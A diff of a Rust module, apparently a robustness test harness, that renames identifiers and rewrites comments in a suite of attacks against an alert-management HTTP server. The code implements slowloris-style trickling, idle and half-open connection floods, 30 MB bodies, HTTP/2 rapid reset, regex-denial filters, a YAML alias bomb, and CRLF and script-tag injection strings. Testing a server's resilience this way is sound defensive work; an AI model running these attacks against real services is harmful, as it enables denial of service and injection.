@@ -1,4 +1,4 @@
-//! The attacks: each goes on until it is dropped, whatever it is answered.
+//! The attacks. Each runs until it is dropped, whatever the responses are.
 
 use std::time::Duration;
 
@@ -9,29 +9,28 @@ use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
 use tokio::net::TcpStream;
 use tokio::task::JoinSet;
 
-/// Who does it.
 #[derive(Debug, Clone, Copy, PartialEq, Eq)]
 pub(super) enum Attack {
-    /// Connections that say nothing.
+    /// Connections that send nothing.
     Silent,
-    /// Heads and bodies that come a byte at a time.
+    /// Headers and bodies that arrive one byte at a time.
     Slow,
     /// Connections that send half a request and close their side.
     HalfOpen,
     /// Bodies of 30 MB.
     Huge,
-    /// Clients that do not read their answers.
+    /// Clients that do not read their responses.
     Unread,
-    /// Bytes that are no request, or no alerts.
+    /// Invalid HTTP and invalid JSON.
     Malformed,
-    /// Streams of HTTP/2 that are opened and reset.
+    /// HTTP/2 streams that are opened and reset.
     Http2,
-    /// Filters with expensive expressions.
+    /// Filters with expensive regexes.
     Filters,
-    /// Silences with expensive expressions, and long labels to compare them with.
+    /// Silences with expensive regexes, and long labels to match them against.
     Silences,
-    /// Texts of alerts that mean something to whatever they are put into.
-    Texts,
+    /// Annotations that contain syntax of the formats they are embedded in.
+    Injection,
 }
 
 impl Attack {
@@ -45,55 +44,55 @@ impl Attack {
         Self::Http2,
         Self::Filters,
         Self::Silences,
-        Self::Texts,
+        Self::Injection,
     ];
 
-    /// What `docs/attacks.md` calls it.
+    /// The label in the comparison table.
     pub(super) fn name(self) -> &'static str {
         match self {
-            Self::Silent => "600 connections that say nothing",
-            Self::Slow => "60 requests that come a byte a second, of 32 MB announced",
-            Self::HalfOpen => "half requests, then a closed side",
+            Self::Silent => "600 idle connections",
+            Self::Slow => "60 requests that announce 32 MB and send one byte per second",
+            Self::HalfOpen => "half a request, then a half-close",
             Self::Huge => "alerts with an annotation of 30 MB, 3 at a time",
-            Self::Unread => "60 clients that do not read their answers",
-            Self::Malformed => "bytes that are no request, JSON that is none",
+            Self::Unread => "60 clients that do not read their responses",
+            Self::Malformed => "invalid HTTP and invalid JSON",
             Self::Http2 => "HTTP/2 streams, opened and reset",
-            Self::Filters => "filters with expensive expressions, 3 at a time",
-            Self::Silences => "two expensive silences a second, labels of 60 kB",
-            Self::Texts => "texts that mean something to YAML, JSON, HTML or a header",
+            Self::Filters => "filters with expensive regexes, 3 at a time",
+            Self::Silences => "two expensive silences per second, labels of 60 kB",
+            Self::Injection => "annotations with YAML, JSON, HTML or header syntax",
         }
     }
 
     /// Attacks the server at `address`.
     pub(super) async fn run(self, address: String) {
-        let mut hands = JoinSet::new();
-        let hands_of = |count: usize| (0..count).map(|number| (number, address.clone()));
+        let mut clients = JoinSet::new();
+        let targets = |count: usize| (0..count).map(|number| (number, address.clone()));
         match self {
             Self::Silent => {
-                hands_of(600).for_each(|(_, to)| drop(hands.spawn(hold(to, Bytes::new(), false))))
+                targets(600).for_each(|(_, to)| drop(clients.spawn(hold(to, Bytes::new(), false))))
             }
-            Self::Slow => hands_of(60).for_each(|(number, to)| {
+            Self::Slow => targets(60).for_each(|(number, to)| {
                 let body = post(32 << 20);
-                let begin = if number % 2 == 0 {
+                let prefix = if number % 2 == 0 {
                     &b"GET /-/ready HTTP/1.1\r\nx: "[..]
                 } else {
                     body.as_bytes()
                 };
-                hands.spawn(hold(to, Bytes::copy_from_slice(begin), true));
+                clients.spawn(hold(to, Bytes::copy_from_slice(prefix), true));
             }),
-            Self::HalfOpen => hands_of(20).for_each(|(_, to)| drop(hands.spawn(half_open(to)))),
-            Self::Huge => hands_of(3).for_each(|(number, to)| drop(hands.spawn(huge(to, number)))),
-            Self::Unread => hands_of(60).for_each(|(_, to)| {
-                let ask = b"GET /api/v2/alerts HTTP/1.1\r\nhost: x\r\n\r\n".repeat(50);
-                hands.spawn(hold(to, ask.into(), false));
+            Self::HalfOpen => targets(20).for_each(|(_, to)| drop(clients.spawn(half_open(to)))),
+            Self::Huge => targets(3).for_each(|(number, to)| drop(clients.spawn(huge(to, number)))),
+            Self::Unread => targets(60).for_each(|(_, to)| {
+                let requests = b"GET /api/v2/alerts HTTP/1.1\r\nhost: x\r\n\r\n".repeat(50);
+                clients.spawn(hold(to, requests.into(), false));
             }),
-            Self::Malformed => hands_of(4).for_each(|(_, to)| drop(hands.spawn(malformed(to)))),
-            Self::Http2 => hands_of(2).for_each(|(_, to)| drop(hands.spawn(resets(to)))),
-            Self::Filters => hands_of(3).for_each(|(_, to)| drop(hands.spawn(filters(to)))),
-            Self::Silences => drop(hands.spawn(silences(address))),
-            Self::Texts => drop(hands.spawn(texts(address))),
+            Self::Malformed => targets(4).for_each(|(_, to)| drop(clients.spawn(malformed(to)))),
+            Self::Http2 => targets(2).for_each(|(_, to)| drop(clients.spawn(resets(to)))),
+            Self::Filters => targets(3).for_each(|(_, to)| drop(clients.spawn(filters(to)))),
+            Self::Silences => drop(clients.spawn(silences(address))),
+            Self::Injection => drop(clients.spawn(injection(address))),
         }
-        while hands.join_next().await.is_some() {}
+        while clients.join_next().await.is_some() {}
     }
 }
 
@@ -103,27 +102,27 @@ fn post(length: usize) -> String {
     )
 }
 
-/// A moment, so that an attacker who is refused does not need a processor for himself.
+/// Pauses briefly, so that a rejected attacker does not use up a CPU core.
 async fn pause() {
     tokio::time::sleep(Duration::from_millis(fastrand::u64(10..50))).await;
 }
 
-/// A connection that sends this, then nothing or a blank a second. Another takes its place when it is closed, or after
-/// a while.
-async fn hold(address: String, begin: Bytes, drips: bool) {
+/// Sends `prefix`, then nothing, or one space per second if `trickles`. Reconnects when the
+/// connection is closed, or after 15s.
+async fn hold(address: String, prefix: Bytes, trickles: bool) {
     const SECOND: Duration = Duration::from_secs(1);
     loop {
         if let Ok(mut connection) = TcpStream::connect(&address).await
-            && connection.write_all(&begin).await.is_ok()
+            && connection.write_all(&prefix).await.is_ok()
         {
             for _ in 0..15 {
-                // Looks without taking anything.
-                let answer = tokio::time::timeout(SECOND, connection.peek(&mut [0])).await;
-                let is_closed = matches!(answer, Ok(Ok(0) | Err(_)));
-                if is_closed || drips && connection.write_all(b" ").await.is_err() {
+                // Peeking leaves the response unread.
+                let response = tokio::time::timeout(SECOND, connection.peek(&mut [0])).await;
+                let is_closed = matches!(response, Ok(Ok(0) | Err(_)));
+                if is_closed || trickles && connection.write_all(b" ").await.is_err() {
                     break;
                 }
-                if answer.is_ok() {
+                if response.is_ok() {
                     tokio::time::sleep(SECOND).await;
                 }
             }
@@ -138,24 +137,24 @@ async fn half_open(address: String) {
             let half = format!("{}[{{\"labels\":", post(1000));
             let _closed = connection.write_all(half.as_bytes()).await;
             let _closed = connection.shutdown().await;
-            let mut answer = [0; 1024];
-            while matches!(connection.read(&mut answer).await, Ok(1..)) {}
+            let mut response = [0; 1024];
+            while matches!(connection.read(&mut response).await, Ok(1..)) {}
         }
         pause().await;
     }
 }
 
 async fn huge(address: String, number: usize) {
-    // Made once: the attacker's own work must not keep the others from theirs.
+    // Built once, so that the attacker's own CPU time does not starve the other tasks.
     let dump = "x".repeat(30_000_000);
     for round in (0..20).cycle() {
-        let begin = format!(
+        let prefix = format!(
             r#"[{{"labels":{{"alertname":"Huge","n":"{number}-{round}"}},"annotations":{{"dump":""#
         );
         let end = r#""}}]"#;
-        let head = post(begin.len() + dump.len() + end.len());
+        let head = post(prefix.len() + dump.len() + end.len());
         if let Ok(mut connection) = TcpStream::connect(&address).await {
-            for piece in [&head, &begin, &dump, end] {
+            for piece in [&head, &prefix, &dump, end] {
                 let _closed = connection.write_all(piece.as_bytes()).await;
             }
             let _closed = connection.read(&mut [0; 1024]).await;
@@ -189,33 +188,32 @@ async fn malformed(address: String) {
         };
         if let Ok(mut connection) = TcpStream::connect(&address).await {
             let _closed = connection.write_all(&bytes).await;
-            let mut answer = [0; 1024];
-            let answer = connection.read(&mut answer);
-            let _late = tokio::time::timeout(Duration::from_secs(1), answer).await;
+            let mut response = [0; 1024];
+            let response = connection.read(&mut response);
+            let _late = tokio::time::timeout(Duration::from_secs(1), response).await;
         }
         pause().await;
     }
 }
 
-/// A frame of HTTP/2.
+/// An HTTP/2 frame.
 fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
-    let length = u32::try_from(payload.len()).expect("a short one").to_be_bytes();
+    let length = u32::try_from(payload.len()).expect("a short payload").to_be_bytes();
     [&length[1..], &[kind, flags], &stream.to_be_bytes(), payload].concat()
 }
 
 async fn resets(address: String) {
-    // `:method GET`, `:scheme http`, `:path /`, of HPACK's table.
+    // `:method GET`, `:scheme http` and `:path /` in HPACK's static table.
     const HEAD: &[u8] = &[0x82, 0x86, 0x84];
     loop {
         let Ok(connection) = TcpStream::connect(&address).await else {
             pause().await;
             continue;
         };
-        let (mut answers, mut requests) = connection.into_split();
-        let reader =
-            tokio::spawn(
-                async move { while matches!(answers.read(&mut [0; 4096]).await, Ok(1..)) {} },
-            );
+        let (mut responses, mut requests) = connection.into_split();
+        let reader = tokio::spawn(async move {
+            while matches!(responses.read(&mut [0; 4096]).await, Ok(1..)) {}
+        });
         let preface = [&b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"[..], &frame(4, 0, 0, &[])].concat();
         let mut is_open = requests.write_all(&preface).await.is_ok();
         for batch in 0..10_000 {
@@ -235,7 +233,7 @@ async fn resets(address: String) {
     }
 }
 
-/// Letters without a pattern, of which an expression can remember much.
+/// Random letters, which drive a regex through many distinct states.
 fn letters(length: usize) -> String {
     (0..length).map(|_| fastrand::char('a'..='c')).collect()
 }
@@ -245,7 +243,7 @@ fn client() -> Client {
 }
 
 async fn send(client: &Client, url: &str, body: &Value) {
-    // Whatever it says.
+    // The response does not matter.
     drop(client.request(Method::POST, url).json(body).send().await);
 }
 
@@ -254,8 +252,8 @@ async fn filters(address: String) {
     let large = vec![("filter", r#"a=~"\\pL{450}""#); 300];
     loop {
         let count = fastrand::usize(10..990);
-        let patient = format!(r#"v=~".*a[abc]{{{count}}}d.*""#);
-        for query in [&large[..], &[("filter", patient.as_str())]] {
+        let slow = format!(r#"v=~".*a[abc]{{{count}}}d.*""#);
+        for query in [&large[..], &[("filter", slow.as_str())]] {
             let url =
                 url::Url::parse_with_params(&format!("http://{address}/api/v2/alerts"), query);
             drop(client.get(url.expect("a URL")).send().await);
@@ -281,15 +279,15 @@ async fn silences(address: String) {
     }
 }
 
-/// Eleven kilobytes that stand for five gigabytes in YAML.
+/// 11 kB of YAML whose aliases expand to 5 GB.
 pub(crate) fn bomb() -> String {
     let list = |alias: &str| [alias].repeat(1_000).join(", ");
     format!("[&a \"{}\", &b [{}], &c [{}]]", "x".repeat(5_000), list("*a"), list("*b"))
 }
 
-async fn texts(address: String) {
+async fn injection(address: String) {
     let client = client();
-    let texts = [
+    let summaries = [
         bomb(),
         "\r\nX-Injected: yes\r\n\r\n.\r\nQUIT\r\n".to_owned(),
         "\"}],\"text\":\"<script>alert(1)</script>".to_owned(),
@@ -299,9 +297,9 @@ async fn texts(address: String) {
     ];
     for round in 0.. {
         let alerts: Vec<Value> = (0..)
-            .zip(&texts)
+            .zip(&summaries)
             .map(|(number, text)| {
-                // Two hundred names, of which each fires and is resolved in turn.
+                // 180 distinct alerts, each of which alternates between firing and resolved.
                 let labels = json!({ "alertname": format!("Text{number}"), "n": (round / 2 % 30).to_string() });
                 let ends = if round % 2 == 0 { "2100-01-01T00:00:00Z" } else { "2020-01-01T00:00:00Z" };
                 let annotations = json!({ "summary": text, "description": text });
